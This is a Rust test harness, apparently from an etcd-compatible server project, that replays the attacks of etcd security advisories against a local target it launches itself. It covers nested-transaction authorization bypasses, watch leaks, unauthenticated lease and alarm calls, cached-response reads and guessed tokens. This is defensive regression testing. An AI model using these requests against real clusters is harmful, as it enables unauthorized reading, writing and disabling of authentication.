//! Tries the attacks of etcd's security advisories on a target of any kind, as a client with few or no permissions.
//!
//! Each attack is also tried on etcd 3.4.23. An attack that works there proves that the attempt is correct.

use std::time::Duration;

use anyhow::Context as _;
use bytes::Bytes;
use forebay_proto::{
    authpb::Permission,
    etcdserverpb::{
        self as pb, alarm_request::AlarmAction, auth_client::AuthClient, cluster_client::ClusterClient,
        kv_client::KvClient, lease_client::LeaseClient, maintenance_client::MaintenanceClient,
        watch_client::WatchClient,
    },
};
use futures::future::BoxFuture;
use tonic::{Request, Status, transport::Channel};

use crate::{
    cases::requests::{FROM, Operation as _, always, watch_range},
    grpc, session,
    target::{ROOT_PASSWORD, Target, TargetKind},
};

/// Time limit for a request.
const LIMIT: Duration = Duration::from_secs(15);

/// One attack.
pub struct Exploit {
    /// The advisory, or the pull request that fixed it.
    pub id: &'static str,
    /// A description of the attack.
    pub about: &'static str,
    /// True if the attack works on etcd 3.4.23.
    pub works_on_3_4: bool,
    /// Tries the attack. Returns true if it worked.
    pub run: for<'a> fn(&'a Fixture) -> BoxFuture<'a, anyhow::Result<bool>>,
}

/// All attacks.
pub const EXPLOITS: &[Exploit] = &[
    Exploit {
        id: "CVE-2026-73499",
        about: "an open-ended watch that is authorized by its first key only",
        works_on_3_4: true,
        run: |fixture| Box::pin(fixture.open_ended_watch()),
    },
    Exploit {
        id: "CVE-2026-33343",
        about: "a read in a nested txn",
        works_on_3_4: true,
        run: |fixture| Box::pin(fixture.nested_txn(range("b").op())),
    },
    Exploit {
        id: "CVE-2026-33343",
        about: "a write in a nested txn",
        works_on_3_4: true,
        run: |fixture| Box::pin(fixture.nested_txn(put("b").op())),
    },
    Exploit {
        id: "CVE-2026-44283",
        about: "prev_kv of a write-only key",
        works_on_3_4: true,
        run: |fixture| Box::pin(fixture.txn_put(pb::PutRequest { prev_kv: true, ..put("w") })),
    },
    Exploit {
        id: "CVE-2026-44283",
        about: "a lease that others' keys depend on, attached in a txn",
        works_on_3_4: true,
        run: |fixture| Box::pin(fixture.txn_put(pb::PutRequest { lease: LEASE, ..put("a") })),
    },
    Exploit {
        id: "CVE-2026-33413",
        about: "the member list without a token",
        works_on_3_4: true,
        run: |fixture| Box::pin(fixture.members_without_token()),
    },
    Exploit {
        id: "CVE-2026-33413",
        about: "a lease without a token",
        works_on_3_4: true,
        run: |fixture| Box::pin(fixture.grant_without_token()),
    },
    Exploit {
        id: "CVE-2026-33413",
        about: "a lease's time and keys without a token",
        works_on_3_4: true,
        run: |fixture| Box::pin(async { Ok(fixture.lease_keys(None).await.is_ok()) }),
    },
    Exploit {
        id: "CVE-2026-33413",
        about: "a compaction without a token",
        works_on_3_4: true,
        run: |fixture| Box::pin(fixture.compact_without_token()),
    },
    Exploit {
        id: "CVE-2026-33413",
        about: "an alarm without a token",
        works_on_3_4: true,
        run: |fixture| Box::pin(async { Ok(fixture.raise_no_space(None).await.is_ok()) }),
    },
    Exploit {
        id: "CVE-2023-32082",
        about: "the names of keys that may not be read, by their lease",
        works_on_3_4: true,
        run: |fixture| {
            Box::pin(async { Ok(fixture.lease_keys(Some(&fixture.alice)).await.is_ok_and(|keys| !keys.is_empty())) })
        },
    },
    Exploit {
        id: "etcd-io/etcd#22386",
        about: "a foreign key deleted while there is no space",
        works_on_3_4: true,
        run: |fixture| Box::pin(fixture.delete_without_space()),
    },
    Exploit {
        id: "etcd-io/etcd#22386",
        about: "auth switched off while there is no space",
        works_on_3_4: true,
        run: |fixture| Box::pin(fixture.disable_without_space()),
    },
    Exploit {
        id: "etcd-io/etcd#22065",
        about: "a cached response of another user",
        works_on_3_4: false,
        run: |fixture| Box::pin(fixture.read_after_another_user()),
    },
    Exploit {
        id: "etcd-io/etcd#22065",
        about: "a cached response after the permission was revoked",
        works_on_3_4: false,
        run: |fixture| Box::pin(fixture.read_after_revocation()),
    },
    Exploit {
        id: "simple tokens",
        about: "a guessed token",
        works_on_3_4: false,
        run: |fixture| Box::pin(fixture.guessed_token()),
    },
];

/// The lease of the key `b`.
const LEASE: i64 = 7;

/// A target with auth enabled. `root` has all permissions. `alice` may read and write `a`, and write `w`.
pub struct Fixture {
    channel: Channel,
    root: String,
    alice: String,
    // The process ends when the fixture is dropped.
    _target: Target,
}

fn range(name: &'static str) -> pb::RangeRequest {
    pb::RangeRequest { key: name.into(), serializable: true, ..Default::default() }
}

fn put(name: &'static str) -> pb::PutRequest {
    pb::PutRequest { key: name.into(), value: "taken over".into(), ..Default::default() }
}

/// Makes a request with a user's token.
fn with_token<M>(token: Option<&str>, message: M) -> Request<M> {
    grpc::request(message, token, LIMIT)
}

/// Returns true if the call succeeded, and false if it was refused. Any other failure is an error, because it does not
/// show if the attack works.
fn is_allowed<A>(answer: Result<A, Status>) -> anyhow::Result<bool> {
    match answer {
        Ok(_) => Ok(true),
        Err(status) if REFUSALS.iter().any(|text| status.message().contains(text)) => Ok(false),
        Err(status) => Err(status.into()),
    }
}

/// The error texts for clients without permission.
const REFUSALS: [&str; 4] = [
    "etcdserver: permission denied",
    "etcdserver: user name is empty",
    "etcdserver: invalid auth token",
    "etcdserver: authentication failed",
];

impl Fixture {
    /// Starts a target and creates the users and keys.
    pub async fn start(kind: TargetKind) -> anyhow::Result<Fixture> {
        let target = Target::start(kind, &[]).await?;
        let channel = session::connect(&target).await?;
        let mut auth = AuthClient::new(channel.clone());
        for (name, password) in [("root", ROOT_PASSWORD), ("alice", "secret")] {
            let (name, password) = (name.to_owned(), password.to_owned());
            auth.user_add(pb::AuthUserAddRequest { name, password, ..Default::default() }).await?;
        }
        for (user, role) in [("root", "root"), ("alice", "some")] {
            auth.role_add(pb::AuthRoleAddRequest { name: role.to_owned() }).await?;
            auth.user_grant_role(pb::AuthUserGrantRoleRequest { user: user.to_owned(), role: role.to_owned() }).await?;
        }
        for (perm_type, name) in [(2, "a"), (1, "w")] {
            let perm = Some(Permission { perm_type, key: name.into(), range_end: Bytes::new() });
            auth.role_grant_permission(pb::AuthRoleGrantPermissionRequest { name: "some".to_owned(), perm }).await?;
        }
        LeaseClient::new(channel.clone()).lease_grant(pb::LeaseGrantRequest { id: LEASE, ttl: 1000 }).await?;
        let mut kv = KvClient::new(channel.clone());
        for (name, lease) in [("a", 0), ("b", LEASE), ("w", 0)] {
            kv.put(pb::PutRequest { key: name.into(), value: "theirs".into(), lease, ..Default::default() }).await?;
        }
        auth.auth_enable(pb::AuthEnableRequest {}).await?;
        let mut log_in = async |name: &str, password: &str| {
            let (name, password) = (name.to_owned(), password.to_owned());
            let answer = auth.authenticate(pb::AuthenticateRequest { name, password }).await?;
            anyhow::Ok(answer.into_inner().token)
        };
        let root = log_in("root", ROOT_PASSWORD).await?;
        let alice = log_in("alice", "secret").await?;
        let fixture = Fixture { channel, root, alice, _target: target };
        // Check alice's permissions. If she had none or all, the attacks would prove nothing.
        anyhow::ensure!(fixture.can_read(&fixture.alice, "a").await?, "alice may not read what she may");
        anyhow::ensure!(!fixture.can_read(&fixture.alice, "b").await?, "alice may read everything");
        Ok(fixture)
    }

    fn kv(&self) -> KvClient<Channel> {
        KvClient::new(self.channel.clone())
    }

    async fn can_read(&self, token: &str, name: &'static str) -> anyhow::Result<bool> {
        is_allowed(self.kv().range(with_token(Some(token), range(name))).await)
    }

    async fn open_ended_watch(&self) -> anyhow::Result<bool> {
        let mut watch = Request::new(grpc::watch_requests(watch_range("a", FROM)));
        watch.metadata_mut().insert("token", self.alice.parse()?);
        let mut events = match WatchClient::new(self.channel.clone()).watch(watch).await {
            Ok(opened) => opened.into_inner(),
            refused => return is_allowed(refused),
        };
        let mut written = false;
        loop {
            let next = tokio::time::timeout(LIMIT, events.message()).await.context("the watch is silent")?;
            let Some(response) = next? else { return Ok(false) };
            if response.canceled {
                return Ok(false);
            }
            if response.events.iter().any(|event| event.kv.as_ref().is_some_and(|kv| kv.key == "b")) {
                return Ok(true);
            }
            if !written {
                self.kv().put(with_token(Some(&self.root), put("b"))).await?;
                written = true;
            }
        }
    }

    async fn nested_txn(&self, op: pb::RequestOp) -> anyhow::Result<bool> {
        let inner = always([op]).op();
        is_allowed(self.kv().txn(with_token(Some(&self.alice), always([inner]))).await)
    }

    async fn txn_put(&self, put: pb::PutRequest) -> anyhow::Result<bool> {
        is_allowed(self.kv().txn(with_token(Some(&self.alice), always([put.op()]))).await)
    }

    async fn members_without_token(&self) -> anyhow::Result<bool> {
        let mut cluster = ClusterClient::new(self.channel.clone());
        is_allowed(cluster.member_list(with_token(None, pb::MemberListRequest { linearizable: false })).await)
    }

    async fn grant_without_token(&self) -> anyhow::Result<bool> {
        let mut leases = LeaseClient::new(self.channel.clone());
        is_allowed(leases.lease_grant(with_token(None, pb::LeaseGrantRequest { id: 0, ttl: 100 })).await)
    }

    async fn compact_without_token(&self) -> anyhow::Result<bool> {
        is_allowed(self.kv().compact(with_token(None, pb::CompactionRequest { revision: 2, physical: false })).await)
    }

    async fn lease_keys(&self, token: Option<&str>) -> Result<Vec<Bytes>, Status> {
        let query = pb::LeaseTimeToLiveRequest { id: LEASE, keys: true };
        let answer = LeaseClient::new(self.channel.clone()).lease_time_to_live(with_token(token, query)).await?;
        Ok(answer.into_inner().keys)
    }

    async fn raise_no_space(&self, token: Option<&str>) -> Result<(), Status> {
        let alarm = pb::AlarmType::Nospace as i32;
        let raise = pb::AlarmRequest { action: AlarmAction::Activate as i32, member_id: 17, alarm };
        MaintenanceClient::new(self.channel.clone()).alarm(with_token(token, raise)).await.map(drop)
    }

    async fn delete_without_space(&self) -> anyhow::Result<bool> {
        self.raise_no_space(Some(&self.root)).await?;
        let delete = pb::DeleteRangeRequest { key: "b".into(), ..Default::default() };
        is_allowed(self.kv().delete_range(with_token(Some(&self.alice), delete)).await)
    }

    async fn disable_without_space(&self) -> anyhow::Result<bool> {
        self.raise_no_space(Some(&self.root)).await?;
        let mut auth = AuthClient::new(self.channel.clone());
        is_allowed(auth.auth_disable(with_token(Some(&self.alice), pb::AuthDisableRequest {})).await)
    }

    async fn read_after_another_user(&self) -> anyhow::Result<bool> {
        for _ in 0..3 {
            anyhow::ensure!(self.can_read(&self.root, "b").await?, "root may read everything");
            if self.can_read(&self.alice, "b").await? {
                return Ok(true);
            }
        }
        Ok(false)
    }

    async fn read_after_revocation(&self) -> anyhow::Result<bool> {
        anyhow::ensure!(self.can_read(&self.alice, "a").await?, "alice may read it before");
        let revoke =
            pb::AuthRoleRevokePermissionRequest { role: "some".to_owned(), key: "a".into(), range_end: Bytes::new() };
        AuthClient::new(self.channel.clone()).role_revoke_permission(with_token(Some(&self.root), revoke)).await?;
        // The old token has the previous auth revision. A new login must not have more permissions.
        let log_in = pb::AuthenticateRequest { name: "alice".to_owned(), password: "secret".to_owned() };
        let new_token =
            AuthClient::new(self.channel.clone()).authenticate(with_token(None, log_in)).await?.into_inner().token;
        let old = match self.kv().range(with_token(Some(&self.alice), range("a"))).await {
            Err(status) if status.message() == "etcdserver: revision of auth store is old" => false,
            answer => is_allowed(answer)?,
        };
        Ok(old || self.can_read(&new_token, "a").await?)
    }

    async fn guessed_token(&self) -> anyhow::Result<bool> {
        let index = self.alice.rsplit_once('.').map_or("1", |(_, index)| index);
        for guess in [format!("AAAAAAAAAAAAAAAA.{index}"), format!(".{index}"), "alice".to_owned(), "a.b.c".to_owned()]
        {
            if self.can_read(&guess, "a").await? {
                return Ok(true);
            }
        }
        Ok(false)
    }
}

/// Tries all attacks on a target. Returns the descriptions of those that worked. It is an error if an attack has no
/// clear result.
pub async fn successful_exploits(kind: TargetKind) -> anyhow::Result<Vec<String>> {
    let mut worked = Vec::new();
    for exploit in EXPLOITS {
        let Exploit { id, about, .. } = exploit;
        let fixture = Fixture::start(kind).await.with_context(|| format!("{id} ({about}) on {kind}"))?;
        match (exploit.run)(&fixture).await {
            Ok(true) => worked.push(format!("{id}: {about}")),
            Ok(false) => {}
            Err(error) => anyhow::bail!("{id} ({about}) on {kind} has no verdict: {error:#}"),
        }
    }
    Ok(worked)
}
